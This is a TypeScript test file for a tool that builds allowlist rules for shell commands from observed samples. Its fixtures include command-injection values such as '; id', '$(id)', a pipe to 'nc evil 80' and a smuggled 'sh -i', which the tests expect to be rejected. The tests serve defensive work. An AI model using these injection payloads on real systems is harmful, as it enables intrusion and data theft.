import fc from 'fast-check';
import { describe, expect, it } from 'vitest';
import type { ExecutablePath } from '../../paths/executable-path.ts';
import { withExecutables } from '../../resources/container-rules.ts';
import { joinSettings, type Settings } from '../../resources/rule-settings.ts';
import { toProtectingRules } from '../effective-rules.ts';
import { decidePath } from '../matcher.ts';
import { suggestCommands, showCommand } from './command-suggestion.ts';
import { CommandSample } from './command-sample.ts';

const SHELL = '/bin/dash' as ExecutablePath;
const PINGS = ['a.example', 'shop.example', 'db-1.example', 'www.b.example'].map(
  (host) => `ping -c1 ${host}`,
);
const PING = 'ping -c1 {}{}?';

type Given = string | readonly string[];

function toSeen(given: Given, count = 1) {
  const command = typeof given === 'string' ? ['sh', '-c', given] : given;
  const executablePath = command[0] === 'timeout' ? '/usr/bin/timeout' : SHELL;
  return { executablePath, command, isCut: false, count };
}

function offer(given: readonly Given[], { count = 1, listed = [] as readonly string[] } = {}) {
  const offers = suggestCommands(
    given.map((each) => toSeen(each, count)),
    { allowedShellCommands: listed },
  );
  const textsOf = (wanted: string) =>
    offers.filter(({ kind }) => kind === wanted).flatMap(({ seen }) => seen.map(showCommand));
  return {
    settings: joinSettings({}, ...offers.flatMap((each) => (each.kind === 'listed' ? each.settings : []))),
    leftOut: textsOf('leftOut'),
    unlistable: textsOf('unlistable'),
    said: offers.flatMap((each) => (each.kind === 'listed' ? each.caveats : each.why)).join('\n'),
  };
}

function entriesFor(...parameters: Parameters<typeof offer>) {
  return offer(...parameters).settings.allowedShellCommands ?? [];
}

function runs(settings: Settings, command: readonly string[]): boolean {
  const { executables } = withExecutables(undefined, { imageFiles: 'All', shells: 'Deny', ...settings });
  return decidePath(toProtectingRules(executables), SHELL, { caller: '/app', command }).outcome === 'allowed';
}

describe('a text without a varying argument stays constant', () => {
  it.each([
    [
      'Varnish',
      ['rm -rf _.vsm_mgt', 'rm -rf _.vsm_child', 'rm -rf vmod_cache', 'exec gcc -O2 -o vgc.so vgc.c'],
    ],
    ['fixed directories', ['rm -rf /cache', 'rm -rf /tmp/pages', 'rm -rf /var/cache', 'rm -rf /run/app']],
    [
      'PostgreSQL',
      ['locale -a', '"/pg/postgres" -V', '"/pg/postgres" --boot -F', '"/pg/postgres" --single -F'],
    ],
    ['other options', ['df -k', 'df -h', 'df -i', 'df -P']],
    ['other scripts', ['sh a.sh', 'sh b.sh', 'python3 -u a.py', 'python3 -u b.py']],
    ['other programs of a wrapper', ['timeout 5 sync', 'timeout 5 uptime']],
    ['other subcommands', ['git -C /repo status', 'git -C /repo fetch']],
    [
      'numbers that are no date',
      ['convert a.png -resize 1920x1080 b.png', 'head -c 2048 a', 'ping 10.20.30.40'],
    ],
  ])('%s', (_, texts) => {
    expect(offer(texts)).toMatchObject({
      settings: { allowedShellCommands: texts },
      leftOut: [],
      unlistable: [],
    });
  });

  it('and the offer says if it was seen only once', () => {
    expect(offer(['cat /etc/motd']).said).toContain('seen only once');
    expect(offer(['cat /etc/motd'], { count: 2 }).said).toBe('');
  });

  it.each(['locale -a', 'find /tmp -exec rm {} +', 'echo {}{}', 'date\nuptime'])(
    '%j runs with and without --',
    (text) => {
      const { settings } = offer([text]);
      expect([runs(settings, ['sh', '-c', text]), runs(settings, ['sh', '-c', '--', text])]).toEqual([
        true,
        true,
      ]);
      expect(runs(settings, ['sh', '-c', text.replace(/(?:\{\})+|$/, 'x')])).toBe(false);
    },
  );
});

describe('the name of a task', () => {
  it.each([
    'php -d memory_limit=1G /app/artisan',
    'cd /app && ./manage.py',
    'python3 -m django',
    'poetry run python manage.py',
    'timeout 60 php bin/console --env prod',
    'RAILS_ENV=production bundle exec rake',
    'rake RAILS_ENV=production',
    'bin/rails',
    'npm run',
    'npm --prefix /app run',
    'yarn',
    'php app/console',
    'rake environment',
    'rake -f /app/Rakefile',
    'bin/rails runner -e production',
    'drush @prod',
    'wp db',
    'wp cron event',
    'ddtrace-run python manage.py',
    '/app/with-env bin/console',
  ])('stays constant after %s', (launcher) => {
    const tasks = ['mail:send', 'clear_carts', 'cache/flush', 'queue/run', 'prune --hours=24'].map(
      (task) => `${launcher} ${task}`,
    );
    const addition = `${launcher} mail:send; id`;
    expect(offer([...tasks, addition])).toMatchObject({
      settings: { allowedShellCommands: tasks },
      leftOut: [addition],
    });
  });

  it.each(['/bin/bash -l -c', 'sudo -u app -- sh -c'])('stays constant in the command of %s', (shell) => {
    const toText = (task: string) => `${shell} 'cd /app && bundle exec rake ${task}'`;
    const tasks = ['mail:send', 'carts:clear'].map(toText);
    const injected = ['mail:send db:drop', 'mail:send; rake db:drop'].map(toText);
    expect(offer([...tasks, ...injected])).toMatchObject({
      settings: { allowedShellCommands: tasks },
      leftOut: injected,
    });
  });

  it.each(['php artisan', 'npm run'])('hides no addition to a listed placeholder after %s', (launcher) => {
    const addition = `${launcher} mail:send; id`;
    expect(offer([addition], { listed: [`${launcher} {}`] }).leftOut).toEqual([addition]);
  });
});

describe('an argument that varies, or that holds a date or a generated name, becomes one placeholder', () => {
  it.each([
    [PING, PINGS],
    ['gzip /data/{}{}', ['gzip /data/a.csv', "gzip '/data/b c.csv'"]],
    ['gzip {}{}', ['gzip /data/a.csv', 'gzip /logs/a.csv']],
    ['gzip /backup/{}{}', ['gzip /backup/shop/2026-12-24.sql']],
    ['gzip {}{}', ['gzip 2026/12/a.sql']],
    ['cat /tmp/{}{}', ['cat /tmp/job-x7Kq2P.json']],
    ['cat /tmp/{}{}', ['cat /tmp/worker-104.pid']],
    ['kill -HUP {}{}', ['kill -HUP 104']],
    ['cp pg_wal/{}{} /archive', ['cp pg_wal/00000001000000000000000A /archive']],
    ['curl https://cdn.example/{}{}', ['a/1', 'a/2'].map((path) => `curl https://cdn.example/${path}`)],
    ['curl https://{}{}', ['a', 'b'].map((host) => `curl https://${host}.example/x`)],
    ['report --to={}{}?', ['report --to=a', "report --to='b c'"]],
    ['curl -d to={}{}? h', ['curl -d to=ann h', "curl -d 'to=Bob Lee' h"]],
    ['php artisan user:show {}{}?', ['php artisan user:show ann', 'php artisan user:show bob']],
    ['php greet.php rails {}{}?', ['php greet.php rails ann', 'php greet.php rails bob']],
    ['curl -d to={}{}? h', ['curl -d to=ann h', 'curl -d to=n/a h']],
    ['mail --text={}{}?', ["mail --text='due in May'", "mail --text='see http://h/a'"]],
    ['search {}{}? {}{}?', ['search yarn blue', 'search wool red']],
    ['/app/console {}{}?', ['/app/console ann', '/app/console bob']],
    ['dd of=/out/{}{}', ['dd of=/out/a', 'dd of=/out/b']],
    ['convert a -rotate -?{}{} b', ['convert a -rotate 90 b', 'convert a -rotate 180 b']],
    ['gzip "$PGDATA/{}"', ['gzip "$PGDATA/log/2026-12-24.log"']],
  ])('%s for %j', (entry, texts) => {
    expect(offer(texts)).toMatchObject({
      settings: { allowedShellCommands: [entry] },
      leftOut: [],
      unlistable: [],
    });
  });

  it('also beside what an earlier round has listed', () => {
    expect(entriesFor(PINGS.slice(3), { listed: PINGS.slice(0, 1) })).toEqual([PING]);
    expect(entriesFor(['du /var'], { listed: ['du /etc/{}'] })).toEqual(['du {}{}']);
  });

  it('the plain one for a program that runs its operands, with what that denies', () => {
    const { settings, unlistable, said } = offer(
      ['a', 'b', "'c d'"].map((name) => `scp ${name} backup:/in/2026/`),
    );
    expect(settings).toEqual({ allowedShellCommands: ['scp {} backup:/in/{}'] });
    expect(unlistable).toEqual(["scp 'c d' backup:/in/2026/"]);
    expect(said).toContain('any other character will be denied');
  });
});

it('names the entry that a user can add for quoted values of a program that runs its operands', () => {
  const texts = ['shop', 'blog'].map((name) => `'git' '--git-dir=/srv/${name}.git' 'archive' 'HEAD'`);
  const { settings, unlistable } = offer(texts);
  expect([settings, unlistable]).toEqual([{}, texts]);
  const [first] = suggestCommands(texts.map((each) => toSeen(each)));
  const entry = first?.kind === 'unlistable' ? (first.wider?.entry ?? '') : '';
  const [text = ''] = texts;
  const passing = [text, `${text}; id`].filter((each) =>
    runs({ allowedShellCommands: [entry] }, ['sh', '-c', each]),
  );
  expect(passing).toEqual([text]);
});

describe('other forms of a call get moreArguments', () => {
  it.each([[['sh', '-c', 'gzip "$1"', 'sh']], [['timeout', '30', 'gzip']], [['sh', '/opt/send.sh']]])(
    '%j',
    (command) => {
      expect(
        offer([
          [...command, 'a'],
          [...command, 'b'],
        ]).settings,
      ).toEqual({
        allowedCommands: [{ command, startedBy: 'Anyone', moreArguments: true }],
      });
    },
  );
});

describe('where no entry can list varying texts, none of them is stored', () => {
  it.each<[string, (value: string) => Given]>([
    ['code', (value) => `python3 -c 'print("${value}")'`],
    ['a second shell', (value) => `sh -c 'gzip ${value}'`],
    ['a command line for a script', (value) => `bash limit.sh '/usr/bin/convert ${value}'`],
    ['a generated script', (value) => `sh /tmp/job-179674335${value}.sh`],
    ['a literal {}', (value) => `find /srv/${value} -exec rm {} +`],
    ['a pattern', (value) => `cat /srv/${value}/*.txt`],
    ['another option of the shell', (value) => ['sh', '-ec', `gzip ${value}`]],
    ['an argument that is evaluated', (value) => ['sh', '-c', 'eval "$1"', 'sh', value]],
    ['an argument that is the program', (value) => ['sh', '-c', '"$@"', 'sh', value]],
    ['an argument of a program that runs it', (value) => ['timeout', '30', 'ssh', value]],
    ['a program beyond the listed arguments', (value) => ['timeout', '-s', 'KILL', '30', 'gzip', value]],
  ])('%s', (_, write) => {
    const { settings, unlistable, said } = offer(['1', '2', '3'].map(write), { count: 20 });
    expect([settings, unlistable.length]).toEqual([{}, 3]);
    expect(said).toMatch(/^these shell commands vary, and no rule can allow them safely, because /);
  });

  it('of a list of arguments, the longest stands for the lengths that were not seen', () => {
    expect(offer(['cat a', 'cat a b', 'cat a b c']).unlistable).toEqual(['cat a b c']);
  });
});

describe('a text that adds to another is left out, and widens nothing', () => {
  const INJECTIONS = [
    'a.example; id',
    ';id',
    '$(id)',
    '`id`',
    '"$(id)"',
    'a | nc evil 80',
    'a\nid',
    'a -f',
    '-f',
    'a > /tmp/1234567890',
    'a #',
    '$HOME',
  ];

  it.each(INJECTIONS)('%j', (value) => {
    const attack = `ping -c1 ${value}`;
    expect(offer([attack, ...PINGS])).toMatchObject({
      settings: { allowedShellCommands: [PING] },
      leftOut: [attack],
    });
    expect(offer([attack], { listed: ['ping -c1 {}'] })).toMatchObject({ leftOut: [attack] });
  });

  it.each([
    ['cat a | wc -l', 'cat x; id #| wc -l'],
    ["cmp 'a' -s 'b'", "cmp 'x'; id #' -s 'b'"],
    ['sendmail -fa@b.example', 'sendmail -fa; id'],
    ['sendmail -fa@b.example', 'sendmail -f$(id)'],
    ["cmp 'a' -s 'b'", "cmp 'a'' -s 'b'"],
    ["cmp 'a' -s 'b'", `cmp 'a'; sh -i; echo "' -s '"''`],
    ['timeout 5 sync', 'timeout 5; id sync'],
  ])('%j is attacked by %j', (text, attack) => {
    expect(offer([text, attack]).leftOut).toEqual([attack]);
  });

  it('a quotation mark that swallows an option does not hide the real text', () => {
    const textOf = (name: string) => `convert ${name} -resize 64 /thumbs/${name}`;
    expect(entriesFor(["'", 'a', 'b'].map(textOf))).toContain('convert {}{}? -resize 64 /thumbs/{}{}');
  });

  it.each(['New York', "'O'\\''Brien'", '/etc/hosts', '-7'])('%s is a value', (value) => {
    expect(offer(['weather Oslo', 'weather Rome', `weather ${value}`]).leftOut).toEqual([]);
  });
});

it('a sample keeps an empty value, although free text may be empty without one', () => {
  const sample = new CommandSample();
  const limits = { ofOneShape: 2, regular: Infinity, additions: Infinity, all: Infinity };
  const outcomes = ['a', "'b c'", 'd', "''"].map((value) => sample.admit(toSeen(`cat ${value}`), limits));
  expect(outcomes).toEqual(['kept', 'kept', 'covered', 'kept']);
});

describe('for any texts', () => {
  const word = fc.constantFrom(
    'a',
    'b.c',
    '1',
    '-2',
    '/x/y',
    '/x/z',
    '/w/y',
    '-f',
    "'a b'",
    "''",
    '"c"',
    '$(id)',
    ';',
    '{}',
    'é',
    '#',
    "'",
    'a!',
    '2026-01-01',
  );
  const text = fc
    .tuple(fc.constantFrom('cat', 'rm', 'tar -cf'), fc.array(word, { minLength: 1, maxLength: 2 }))
    .map(([program, words]) => `${program} ${words.join(' ')}`);

  it('each is in one offer, and runs if that lists it', () => {
    fc.assert(
      fc.property(fc.uniqueArray(text, { maxLength: 12 }), (texts) => {
        const offers = suggestCommands(texts.map((each) => toSeen(each)));
        expect(offers.flatMap(({ seen }) => seen.map(showCommand)).toSorted()).toEqual(texts.toSorted());
        for (const each of offers.filter((one) => one.kind === 'listed'))
          expect(each.seen.filter(({ command }) => !runs(each.settings, command))).toEqual([]);
      }),
    );
  });

  it('a text that the sample drops runs, unless the offer names one that will not', () => {
    fc.assert(
      fc.property(
        fc.constantFrom('cat', 'tar -cf'),
        fc.uniqueArray(word, { minLength: 8 }),
        (program, words) => {
          const sample = new CommandSample();
          const texts = words.map((each) => `${program} ${each}`);
          const limits = { ofOneShape: 2, regular: Infinity, additions: Infinity, all: Infinity };
          const { kept = [], covered = [] } = Object.groupBy(texts, (each) =>
            sample.admit(toSeen(each), limits),
          );
          const { settings, unlistable } = offer(kept);
          const denied = covered.filter((each) => !runs(settings, ['sh', '-c', each]));
          expect(unlistable.length === 0 ? denied : []).toEqual([]);
        },
      ),
    );
  });
});

it.each([
  'set -e\ncd /data\ngzip DAY.csv',
  'set -e\ncd /data\ngzip DAY.csv\n',
  '\n    # compress\n\tgzip DAY.csv\n    ',
  'gzip DAY.csv\n',
])('the text %j gets its entry, which denies an added line', (form) => {
  const textOf = (day: string) => form.replace('DAY', day);
  const { settings } = offer(['2026-12-24', '2026-12-25'].map(textOf));
  expect(settings).toEqual({ allowedShellCommands: [form.replace('DAY.csv', '{}{}')] });
  const days = ['2027-01-01', 'a\nid #', 'a; id #', '$(id)'];
  expect(days.filter((day) => runs(settings, ['sh', '-c', textOf(day)]))).toEqual(['2027-01-01']);
});

it.each([
  ['echo NAME > /data/NAME', 1],
  ['date > NAME', 1],
  ['gzip /data/NAME', 1],
  ['echo NAME > /data/log', 0],
])('says of %s %i times that a directory does not confine a value', (form, times) => {
  const { said } = offer(['a', 'b'].map((name) => form.replaceAll('NAME', name)));
  expect(said.split('a value can contain ../').length - 1).toBe(times);
});

it.each([
  ['an honest value', `curl -d 'text=Hello; ${'a'.repeat(990)}`],
  ['a padded injection', `curl -d 'text=Hello'; id ${'a'.repeat(990)}`],
])('says that %s is too long, and still leaves it out as a possible attack', (_, text) => {
  const offers = suggestCommands([{ ...toSeen(text), isCut: true }], {
    allowedShellCommands: ["curl -d 'text={}{}?'"],
  });
  expect(offers).toMatchObject([{ kind: 'leftOut' }]);
  expect(offers[0]).toHaveProperty(
    'why',
    expect.stringMatching(/^it is too long .* 1000 bytes.* may add a command/),
  );
});
